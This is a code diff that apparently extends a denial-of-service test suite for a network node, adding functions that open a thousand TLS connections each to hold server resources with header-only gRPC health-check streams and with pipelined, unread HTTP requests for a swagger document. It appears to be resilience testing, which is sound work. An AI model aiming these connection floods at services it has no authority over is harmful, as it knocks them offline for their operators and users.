@@ -18,6 +18,7 @@ import time
 CONNECTIONS = 20_000
 # Connections with full handshakes, which cost the attacker as much as the node. More than a port's limit.
 HANDSHAKES = 10_000
+BUSY_CONNECTIONS = 1_000
 RESETS = 100_000
 LARGE_CALLS = 200
 # The number of connections being opened concurrently.
@@ -153,6 +154,17 @@ def resets(target):
                     received += more
                 arrived += at_once
     return f"{arrived} resets on {connections} connections"
+
+
+def unfinished_calls(target):
+    """Health checks without a message. After the first, HPACK's dynamic table makes each 13 bytes long."""
+    first = b"\x83\x87\x44\x1c/grpc.health.v1.Health/Check\x5f\x10application/grpc"
+    calls = (frame(HEADERS, END_HEADERS, it, first if it == 1 else b"\x83\x87\xbf\xbe") for it in range(1, 1_200, 2))
+    return target.many(PREFACE + b"".join(calls), tls=True, count=BUSY_CONNECTIONS)
+
+
+def unread_documents(target):
+    return target.many(b"GET /swagger.json HTTP/1.1\r\nhost: localhost\r\n\r\n" * 20, tls=True, count=BUSY_CONNECTIONS)
 
 
 def deep_json(target):
